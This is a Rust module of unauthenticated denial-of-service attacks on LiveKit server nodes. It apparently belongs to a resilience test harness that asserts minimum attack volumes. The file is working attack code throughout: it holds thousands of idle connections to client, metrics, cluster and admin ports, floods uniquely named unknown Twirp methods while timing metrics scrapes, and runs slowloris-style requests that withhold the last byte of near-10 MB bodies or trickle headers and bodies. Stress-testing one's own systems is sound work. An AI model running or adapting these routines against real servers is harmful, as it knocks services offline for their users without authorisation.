//! Attacks that need no token.

use std::net::SocketAddr;
use std::time::{Duration, Instant};

use anyhow::Result;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;

use super::{Counter, Target, at_least, connect};

/// Number of idle connections to each node's client port.
const IDLE_HTTP: u32 = 1_500;
/// Number of idle connections to each metrics, cluster and admin port.
const IDLE_OTHER: u32 = 500;
/// Delay before reopening a connection that the server closed.
const RECONNECT_DELAY: Duration = Duration::from_secs(4);

/// Opens many TCP connections and sends nothing on them.
pub(super) async fn idle(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let opened = Counter::default();
    let closed = Counter::default();
    for node in nodes {
        let ports = [
            (node.http, IDLE_HTTP),
            (node.metrics, IDLE_OTHER),
            (node.cluster, IDLE_OTHER),
            (node.admin, IDLE_OTHER),
        ];
        for (port, count) in ports {
            for number in 0..count {
                tokio::spawn(hold(number, port, opened.clone(), closed.clone()));
            }
        }
    }
    tokio::time::sleep(time).await;
    let ports = nodes.len() as u64 * u64::from(IDLE_HTTP);
    Ok(vec![
        at_least(&opened, ports, "connections")?,
        format!("{} closed by the nodes", closed.get()),
    ])
}

async fn hold(number: u32, port: SocketAddr, opened: Counter, closed: Counter) {
    loop {
        if let Ok(mut stream) = connect(number, port).await {
            opened.add(1);
            let mut byte = [0];
            while matches!(stream.read(&mut byte).await, Ok(1..)) {}
            closed.add(1);
        }
        tokio::time::sleep(RECONNECT_DELAY).await;
    }
}

/// Number of requests for unknown Twirp methods sent to each node per `TICK`.
const CALLS_PER_TICK: u32 = 25;
const TICK: Duration = Duration::from_millis(20);
/// Interval between scrapes of a node's metrics.
const SCRAPE_INTERVAL: Duration = Duration::from_millis(500);

/// Calls unknown Twirp methods, each with a new name, while scraping the metrics.
pub(super) async fn method_names(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let calls = Counter::default();
    let scrapes = Counter::default();
    let slowest = Counter::default();
    let largest = Counter::default();
    for (number, node) in (0..).zip(nodes) {
        tokio::spawn(call_names(number, node.http, calls.clone()));
        let counts = (scrapes.clone(), slowest.clone(), largest.clone());
        let port = node.metrics;
        tokio::spawn(async move {
            loop {
                let begin = Instant::now();
                if let Ok(bytes) = scrape(port).await {
                    counts.0.add(1);
                    let took = begin.elapsed().as_millis();
                    counts.1.record_max(u64::try_from(took).unwrap_or(u64::MAX));
                    counts.2.record_max(bytes);
                }
                tokio::time::sleep(SCRAPE_INTERVAL).await;
            }
        });
    }
    tokio::time::sleep(time).await;
    let minimum = time.as_secs() * 500;
    Ok(vec![
        at_least(&calls, minimum, "unknown methods")?,
        at_least(&scrapes, 1, "reads of metrics")?,
        format!(
            "the largest {} kB, the slowest {} ms",
            largest.get() / 1000,
            slowest.get()
        ),
    ])
}

/// Pipelines requests for unknown Twirp methods and discards the responses.
async fn call_names(source: u32, port: SocketAddr, calls: Counter) {
    for round in 0_u32.. {
        let Ok(stream) = connect(source, port).await else {
            tokio::time::sleep(TICK).await;
            continue;
        };
        let (mut read, mut write) = stream.into_split();
        let reading = tokio::spawn(async move {
            let mut buffer = vec![0; 65_536];
            while matches!(read.read(&mut buffer).await, Ok(1..)) {}
        });
        let mut tick = tokio::time::interval(TICK);
        for burst in 0_u32.. {
            tick.tick().await;
            let mut text = String::new();
            for number in 0..CALLS_PER_TICK {
                let service = ["livekit.RoomService", "livekit.Egress"][number as usize % 2];
                text.push_str(&format!(
                    "POST /twirp/{service}/Unknown{source}x{round}x{burst}x{number} HTTP/1.1\r\nHost: a\r\n\
                     Content-Type: application/json\r\nContent-Length: 2\r\n\r\n{{}}"
                ));
            }
            if write.write_all(text.as_bytes()).await.is_err() || reading.is_finished() {
                break;
            }
            calls.add(CALLS_PER_TICK as usize);
        }
        reading.abort();
    }
}

/// Scrapes a node's metrics. Returns the response size in bytes.
async fn scrape(port: SocketAddr) -> Result<u64> {
    let mut stream = TcpStream::connect(port).await?;
    stream
        .write_all(b"GET /metrics HTTP/1.1\r\nHost: a\r\nConnection: close\r\n\r\n")
        .await?;
    let mut bytes = 0;
    let mut buffer = vec![0; 65_536];
    loop {
        match stream.read(&mut buffer).await? {
            0 => return Ok(bytes),
            count => bytes += count as u64,
        }
    }
}

/// Number of concurrent slow requests per node for each `Slow` variant.
const SLOW_REQUESTS: u32 = 25;
/// Size of a request body, just below the default request limit.
const BODY_BYTES: usize = 9_900_000;

/// Sends slow requests without a token. Each withholds the last byte of a large body, or trickles
/// its headers or body.
pub(super) async fn slow_bodies(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let requests = Counter::default();
    let accepted = Counter::default();
    for node in nodes {
        for number in 0..SLOW_REQUESTS {
            for kind in [Slow::Host, Slow::Headers, Slow::Body] {
                let port = node.http;
                let requests = requests.clone();
                let accepted = accepted.clone();
                tokio::spawn(async move {
                    loop {
                        let _ = request_slowly(number, port, kind, &requests, &accepted).await;
                        tokio::time::sleep(Duration::from_secs(1)).await;
                    }
                });
            }
        }
    }
    tokio::time::sleep(time).await;
    let minimum = nodes.len() as u64 * u64::from(SLOW_REQUESTS) * 3;
    Ok(vec![
        at_least(&requests, minimum, "slow requests")?,
        format!("{} MB of bodies accepted", accepted.get() / 1_000_000),
    ])
}

#[derive(Clone, Copy)]
enum Slow {
    Host,
    Headers,
    Body,
}

async fn request_slowly(
    number: u32,
    port: SocketAddr,
    kind: Slow,
    requests: &Counter,
    accepted: &Counter,
) -> Result<()> {
    let mut stream = connect(number, port).await?;
    requests.add(1);
    let head = format!(
        "POST /twirp/livekit.RoomService/CreateRoom HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\n\
         Content-Length: {BODY_BYTES}\r\n"
    );
    stream.write_all(head.as_bytes()).await?;
    if !matches!(kind, Slow::Headers) {
        stream.write_all(b"\r\n").await?;
    }
    if matches!(kind, Slow::Host) {
        let chunk = vec![b' '; 65_536];
        let mut left = BODY_BYTES - 1;
        while left > 0 {
            let part = left.min(chunk.len());
            stream.write_all(&chunk[..part]).await?;
            accepted.add(part);
            left -= part;
        }
        // Wait until the server responds or closes the connection.
        let mut byte = [0];
        let _ = stream.read(&mut byte).await?;
        return Ok(());
    }
    let (mut read, mut write) = stream.into_split();
    let mut response = [0; 1024];
    let mut tick = tokio::time::interval(Duration::from_millis(500));
    loop {
        tokio::select! {
            _ = read.read(&mut response) => return Ok(()),
            _ = tick.tick() => write.write_all(b"a").await?,
        }
    }
}
